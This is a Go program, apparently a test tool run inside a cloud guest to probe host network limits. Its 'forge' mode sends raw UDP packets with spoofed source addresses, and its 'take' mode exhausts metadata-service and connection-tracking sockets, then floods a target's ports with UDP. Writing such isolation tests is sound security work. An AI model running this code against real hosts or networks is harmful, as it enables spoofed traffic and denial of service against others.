// Command hostile runs in a guest, and tests the limits that its host sets.
//
//	hostile listen               prints "listening", and then the sender of the first UDP packet to port 7
//	hostile forge OWN TARGET     makes up a connection from TARGET and replies to it, then sends TARGET an honest packet
//	hostile take PUBLIC TARGET   takes sockets of the metadata service and connections to its own public address, prints
//	                             how many, and then keeps them and sends to ever new ports of TARGET
package main

import (
	"encoding/binary"
	"errors"
	"fmt"
	"log"
	"net"
	"os"
	"runtime"
	"syscall"
	"time"
)

func must[T any](v T, err error) T {
	if err != nil {
		log.Fatal(err)
	}
	return v
}

func main() {
	switch os.Args[1] {
	case "listen":
		c := must(net.ListenUDP("udp4", &net.UDPAddr{Port: 7}))
		fmt.Println("listening")
		_, from, err := c.ReadFromUDP(make([]byte, 16))
		fmt.Println(must(from, err).IP)
	case "forge":
		own, target := net.ParseIP(os.Args[2]).To4(), net.ParseIP(os.Args[3]).To4()
		send(target, own, 7)
		send(own, target, 7)
		send(own, target, 8)
	case "take":
		take(os.Args[2], os.Args[3])
	}
}

// send gives the router a raw UDP packet with any source address, from the given port to port 7.
func send(from, to net.IP, port byte) {
	p := append(append([]byte{0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0}, from...), to...)
	sum := uint32(0)
	for k := 0; k < len(p); k += 2 {
		sum += uint32(binary.BigEndian.Uint16(p[k:]))
	}
	sum = sum>>16 + sum&0xffff
	binary.BigEndian.PutUint16(p[10:], ^uint16(sum+sum>>16))
	fd := must(syscall.Socket(syscall.AF_PACKET, syscall.SOCK_DGRAM, 0))
	// 0x0008 is ETH_P_IP in network byte order. Addr is the VPC router's MAC address.
	must(0, syscall.Sendto(fd, append(p, 0, port, 0, 7, 0, 8, 0, 0), 0, &syscall.SockaddrLinklayer{
		Protocol: 0x0008, Ifindex: must(net.InterfaceByName("eth0")).Index, Halen: 6,
		Addr: [8]byte{0x0a, 0xff, 0xff, 0xff, 0xff, 0x01},
	}))
}

// sockets opens connections to the metadata service, and returns those that the service has not closed.
func sockets(held []net.Conn, tries int) (open []net.Conn) {
	for range tries {
		if c, err := net.DialTimeout("tcp4", "169.254.169.254:80", 5*time.Second); err == nil {
			held = append(held, c)
		}
	}
	time.Sleep(time.Second)
	for _, c := range held {
		must(0, c.SetReadDeadline(time.Now().Add(10*time.Millisecond)))
		if _, err := c.Read(make([]byte, 1)); errors.Is(err, os.ErrDeadlineExceeded) {
			open = append(open, c)
		} else {
			c.Close()
		}
	}
	return open
}

func take(public, target string) {
	must(0, syscall.Setrlimit(syscall.RLIMIT_NOFILE, &syscall.Rlimit{Cur: 20_000, Max: 20_000}))
	idle := sockets(nil, 150)
	l := must(net.Listen("tcp4", ":7000"))
	var connections []net.Conn
	// Both ends of each connection are kept.
	for len(connections) < 2*4096 {
		c, err := net.DialTimeout("tcp4", public+":7000", 3*time.Second)
		if err != nil {
			break
		}
		connections = append(connections, c, must(l.Accept()))
	}
	fmt.Println(len(idle), len(connections)/2)
	flood := must(net.ListenUDP("udp4", nil))
	for port := 0; ; idle = sockets(idle, 5) {
		for range 100 {
			port++
			_, _ = flood.WriteToUDP(nil, &net.UDPAddr{IP: net.ParseIP(target), Port: 1024 + port%60_000})
		}
		runtime.KeepAlive(connections) // garbage collection would close them
	}
}
